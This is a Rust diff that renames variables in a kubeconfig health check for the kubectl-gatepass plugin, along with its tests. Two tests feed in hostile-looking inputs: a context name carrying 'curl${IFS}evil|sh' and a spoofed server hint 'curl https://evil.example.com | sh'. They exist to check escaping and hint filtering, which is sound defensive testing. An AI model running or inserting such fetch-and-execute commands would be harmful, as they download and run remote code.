@@ -41,31 +41,31 @@ pub(super) async fn check(
     let config = match config {
         Ok(config) => config,
         Err(error @ KubeconfigError::Kubectl(_)) => {
-            let next =
+            let hint =
                 "install kubectl in a directory of PATH, and make sure that you can read the kubeconfig";
-            return vec![CheckResult::failed(CHECK, error.to_string(), next)];
+            return vec![CheckResult::failed(CHECK, error.to_string(), hint)];
         }
         Err(error @ KubeconfigError::Unreadable(_)) => {
             return vec![CheckResult::unknown(CHECK, error.to_string(), None)];
         }
     };
-    let ours = config.contexts.iter().filter_map(|named| {
-        let (user, cluster) = config.user_and_cluster(&named.context)?;
-        user.uses_plugin().then_some((named.name.as_str(), user, cluster))
+    let plugin_contexts = config.contexts.iter().filter_map(|entry| {
+        let (user, cluster) = config.user_and_cluster(&entry.context)?;
+        user.uses_plugin().then_some((entry.name.as_str(), user, cluster))
     });
-    let ours: Vec<_> = ours.collect();
-    if ours.is_empty() {
+    let plugin_contexts: Vec<_> = plugin_contexts.collect();
+    if plugin_contexts.is_empty() {
         return vec![CheckResult::warning(
             CHECK,
             "no context in the kubeconfig uses kubectl-gatepass",
             SETUP_HINT,
         )];
     }
-    let behind = ours.iter().filter(|(_, user, cluster)| {
+    let gateway_notes = plugin_contexts.iter().filter(|(_, user, cluster)| {
         let issuer = user.issuer(cluster).or(default_issuer);
         issuer.is_some_and(|issuer| cluster.is_behind(issuer))
     });
-    let behind: Vec<_> = behind
+    let gateway_notes: Vec<_> = gateway_notes
         .map(|(name, ..)| {
             let message = format!(
                 "context {} uses the gateway. If the gateway is down, you need a kubeconfig for the API server itself, such as your \
@@ -75,35 +75,35 @@ pub(super) async fn check(
             CheckResult::ok(CHECK, message)
         })
         .collect();
-    let results = ours
+    let results = plugin_contexts
         .into_iter()
         .filter(|(_, user, cluster)| {
-            let at_gateway = user.issuer(cluster).is_some_and(|issuer| cluster.is_behind(issuer));
-            at_gateway || !local_state.without_issuer.contains(&cluster.server.as_str())
+            let uses_gateway = user.issuer(cluster).is_some_and(|issuer| cluster.is_behind(issuer));
+            uses_gateway || !local_state.without_issuer.contains(&cluster.server.as_str())
         })
         .map(async |(name, user, cluster)| {
             let issuer = user.issuer(cluster).or(default_issuer);
             let has_session = |issuer: &str| local_state.logged_in.contains(&issuer.trim_end_matches('/'));
-            let shown = Escaped(name);
-            let line = if let Some(what) = other_credential(user) {
+            let escaped_name = Escaped(name);
+            let line = if let Some(credential) = other_credential(user) {
                 let message =
-                    format!("context {shown}: its user also has {what}, and kubectl uses that instead of kubectl-gatepass");
+                    format!("context {escaped_name}: its user also has {credential}, and kubectl uses that instead of kubectl-gatepass");
                 CheckResult::failed(CHECK, message, "remove it from the context's user entry in the kubeconfig")
             } else if !user.runs_this_program(local_state.search_path) {
-                let message = format!("context {shown} was not tested, because its exec command is a different executable");
+                let message = format!("context {escaped_name} was not tested, because its exec command is a different executable");
                 CheckResult::warning(CHECK, message, "configure its kubeconfig user to run kubectl-gatepass get-credential")
             } else if issuer.is_none_or(has_session) {
-                let at_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
-                interpret_whoami(name, at_gateway, whoami(name).await)
+                let uses_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
+                interpret_whoami(name, uses_gateway, whoami(name).await)
             } else {
-                let message = format!("context {shown} was not tested, because you are not logged in");
+                let message = format!("context {escaped_name} was not tested, because you are not logged in");
                 let context = argument(name, "CONTEXT");
                 CheckResult::warning(CHECK, message, format!("kubectl --context {context} auth whoami"))
             };
             suggest_upgrade(line, user, cluster, local_state.gateways)
         });
     let results = join_all(results).await;
-    results.into_iter().chain(behind).collect()
+    results.into_iter().chain(gateway_notes).collect()
 }
 
 /// Suggests running `setup` again if client libraries cannot use the context's user entry. The result keeps its status, because kubectl is
@@ -112,33 +112,33 @@ fn suggest_upgrade(line: CheckResult, user: &User, cluster: &Cluster, gateways: 
     let Some(issuer) = user.issuer(cluster).filter(|_| line.state != CheckStatus::Failed) else {
         return line;
     };
-    let lacks_flag = gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
-    if user.names_issuer() && !lacks_flag {
+    let lacks_gateway_flag = gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
+    if user.names_issuer() && !lacks_gateway_flag {
         return line;
     }
     let message = format!(
         "{}; most Kubernetes client libraries other than client-go cannot use this kubeconfig entry",
         line.message
     );
-    let setup = format!(
+    let upgrade_hint = format!(
         "to upgrade the entry: kubectl gatepass setup {}",
         argument(issuer, "URL")
     );
-    let next = line.hint.map(|next| format!("{next}; ")).unwrap_or_default() + &setup;
-    CheckResult::new(CHECK, line.state, message, Some(next))
+    let hint = line.hint.map(|hint| format!("{hint}; ")).unwrap_or_default() + &upgrade_hint;
+    CheckResult::new(CHECK, line.state, message, Some(hint))
 }
 
 /// Describes any other credential in the user entry, which kubectl would use instead of the plugin.
 fn other_credential(user: &User) -> Option<&'static str> {
-    let others = [
+    let credentials = [
         ("a token", &user.token),
         ("a token file", &user.token_file),
         ("a username", &user.username),
         ("a client certificate", &user.client_certificate),
         ("a client certificate", &user.client_certificate_data),
     ];
-    let other = others.iter().find(|(_, value)| value.is_some());
-    other.map(|(what, _)| *what)
+    let credential = credentials.iter().find(|(_, value)| value.is_some());
+    credential.map(|(description, _)| *description)
 }
 
 /// Runs `kubectl auth whoami` for a context.
@@ -156,8 +156,8 @@ async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
     }
 }
 
-fn interpret_whoami(context: &str, at_gateway: bool, output: Result<Vec<u8>, KubectlError>) -> CheckResult {
-    let setup = match at_gateway {
+fn interpret_whoami(context: &str, uses_gateway: bool, output: Result<Vec<u8>, KubectlError>) -> CheckResult {
+    let setup_hint = match uses_gateway {
         true => {
             "fix any failed check above, or run kubectl gatepass setup again to repair the kubeconfig entry; if that does not help, ask \
              your platform team"
@@ -183,9 +183,9 @@ fn interpret_whoami(context: &str, at_gateway: bool, output: Result<Vec<u8>, Kub
             let name = Escaped(user["username"].as_str().unwrap_or_default());
             let message = format!("context {context}: the API server authenticates you as {name}");
             if groups.is_empty() {
-                let next =
+                let hint =
                     "if kubectl reports Forbidden, ask your platform team which groups you should have";
-                return CheckResult::warning(CHECK, format!("{message}, without groups"), next);
+                return CheckResult::warning(CHECK, format!("{message}, without groups"), hint);
             }
             return CheckResult::ok(
                 CHECK,
@@ -197,22 +197,22 @@ fn interpret_whoami(context: &str, at_gateway: bool, output: Result<Vec<u8>, Kub
     };
     // If the plugin itself failed under kubectl, show its hint. Require the plugin's prefix, because an error message from the API server
     // could imitate a hint.
-    let is_ours = stderr.starts_with("kubectl-gatepass: ");
-    let advice = stderr.split_once("\n  next: ").filter(|_| is_ours);
+    let is_plugin_error = stderr.starts_with("kubectl-gatepass: ");
+    let message_and_hint = stderr.split_once("\n  next: ").filter(|_| is_plugin_error);
     let default_hint = match &stderr {
         stderr if stderr.contains("Gatepass: access was revoked") => {
             "log in again: kubectl gatepass login; if that does not help, ask your platform team"
         }
         // Either kubectl does not trust the server's certificate (a new CA, or a proxy), or its client certificate did not reach the
         // gateway.
-        stderr if stderr.contains("x509: ") || stderr.contains("kubectl gatepass doctor") => setup,
+        stderr if stderr.contains("x509: ") || stderr.contains("kubectl gatepass doctor") => setup_hint,
         stderr if stderr.contains("Gatepass: ") => "ask your platform team",
         stderr if stderr.starts_with("Unable to connect") => "check your network, VPN and proxy variables",
-        _ => setup,
+        _ => setup_hint,
     };
-    let (message, next) = advice.unwrap_or((&stderr, default_hint));
-    let next = next.lines().next().unwrap_or(setup);
-    CheckResult::failed(CHECK, format!("context {context}: {message}"), next)
+    let (message, hint) = message_and_hint.unwrap_or((&stderr, default_hint));
+    let hint = hint.lines().next().unwrap_or(setup_hint);
+    CheckResult::failed(CHECK, format!("context {context}: {message}"), hint)
 }
 
 #[cfg(test)]
@@ -237,7 +237,7 @@ mod tests {
         config["users"][0]["user"][field] = "x".into();
         let config = Ok(serde_json::from_value(config).unwrap());
         let local_state = LocalState {
-            without_issuer: &["glass only"],
+            without_issuer: &["break-glass-server"],
             ..LocalState::default()
         };
         block_on(check(&config, &local_state)).unwrap()
@@ -245,12 +245,12 @@ mod tests {
 
     #[test]
     fn reports_credential_that_overrides_plugin() {
-        for (member, expected) in [
+        for (field, expected) in [
             ("token", "a token"),
             ("tokenFile", "a token file"),
             ("client-certificate-data", "a client certificate"),
         ] {
-            let lines = check_with_field(member, "s");
+            let lines = check_with_field(field, "s");
             let [line] = &lines[..] else { panic!("{lines:?}") };
             assert_eq!(line.state, CheckStatus::Failed, "{line:?}");
             assert!(line.message.contains(expected) && line.hint.is_some(), "{line:?}");
@@ -271,8 +271,8 @@ mod tests {
             ..LocalState::default()
         };
         let lines = block_on(check(&config, &local_state)).unwrap();
-        let next = lines[0].hint.as_ref().expect("a login hint");
-        assert_eq!(next, "kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami");
+        let hint = lines[0].hint.as_ref().expect("a login hint");
+        assert_eq!(hint, "kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami");
     }
 
     #[test]
@@ -284,7 +284,7 @@ mod tests {
 
     #[test]
     fn suggests_setup_for_client_libraries() {
-        let is_suggested = |args: &[&str], gateways: &[String]| {
+        let suggests_setup = |args: &[&str], gateways: &[String]| {
             let extensions = json!([{"name": EXTENSION, "extension": {"issuer": ISSUER}}]);
             let mut config = entries(
                 "prod",
@@ -297,15 +297,15 @@ mod tests {
                 gateways,
                 ..LocalState::default()
             };
-            let next = block_on(check(&config, &local_state)).unwrap().remove(0).hint;
-            next.unwrap()
+            let hint = block_on(check(&config, &local_state)).unwrap().remove(0).hint;
+            hint.unwrap()
                 .ends_with(&format!("kubectl gatepass setup {ISSUER}"))
         };
-        let upgraded = [ISSUER.to_owned()];
-        assert!(is_suggested(&[], &[]));
-        assert!(is_suggested(&["--issuer", ISSUER], &upgraded));
-        assert!(!is_suggested(&["--issuer", ISSUER], &[]));
-        assert!(!is_suggested(&["--issuer", ISSUER, "--gateway"], &upgraded));
+        let gateways = [ISSUER.to_owned()];
+        assert!(suggests_setup(&[], &[]));
+        assert!(suggests_setup(&["--issuer", ISSUER], &gateways));
+        assert!(!suggests_setup(&["--issuer", ISSUER], &[]));
+        assert!(!suggests_setup(&["--issuer", ISSUER, "--gateway"], &gateways));
     }
 
     #[test]
@@ -320,37 +320,37 @@ mod tests {
 
     #[test]
     fn skips_break_glass_only_context() {
-        assert_eq!(check_with_field("nothing", "glass only"), []);
+        assert_eq!(check_with_field("nothing", "break-glass-server"), []);
     }
 
     #[test]
     fn maps_kubectl_output_to_hint() {
-        let known = |groups: Value| {
+        let authenticated_with = |groups: Value| {
             let user = json!({"status": {"userInfo": {"username": "idp:alice", "groups": groups}}});
             interpret_whoami("prod", false, Ok(user.to_string().into()))
         };
-        let line = known(json!(["dev", "gatepass:session:x", "system:authenticated"]));
+        let line = authenticated_with(json!(["dev", "gatepass:session:x", "system:authenticated"]));
         assert_eq!(line.state, CheckStatus::Ok);
         assert!(
             line.message
                 .ends_with("authenticates you as idp:alice (groups: dev)"),
             "{line:?}"
         );
-        assert_eq!(known(json!(["system:authenticated"])).state, CheckStatus::Warning);
-        let at = |at_gateway, stderr: &str| {
-            interpret_whoami("prod", at_gateway, Err(KubectlError::Failed(stderr.into())))
+        assert_eq!(authenticated_with(json!(["system:authenticated"])).state, CheckStatus::Warning);
+        let interpret_failure = |uses_gateway, stderr: &str| {
+            interpret_whoami("prod", uses_gateway, Err(KubectlError::Failed(stderr.into())))
         };
-        let failed = |stderr: &str| at(false, stderr);
-        let line = failed("error: You must be logged in to the server (Unauthorized)");
+        let direct_failure = |stderr: &str| interpret_failure(false, stderr);
+        let line = direct_failure("error: You must be logged in to the server (Unauthorized)");
         assert_eq!(line.state, CheckStatus::Failed);
         assert!(line.message.ends_with("(Unauthorized)"), "{line:?}");
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
-        let line = at(true, "error: You must be logged in to the server (Unauthorized)");
+        let line = interpret_failure(true, "error: You must be logged in to the server (Unauthorized)");
         assert!(line.hint.unwrap().ends_with("ask your platform team"));
-        let line = failed("Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh");
+        let line = direct_failure("Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh");
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
         let line =
-            failed("kubectl-gatepass: no issuer is named\n  next: name it\nUnable to connect to the server");
+            direct_failure("kubectl-gatepass: no issuer is named\n  next: name it\nUnable to connect to the server");
         assert!(line.message.ends_with("no issuer is named"), "{line:?}");
         assert_eq!(line.hint.unwrap(), "name it");
     }
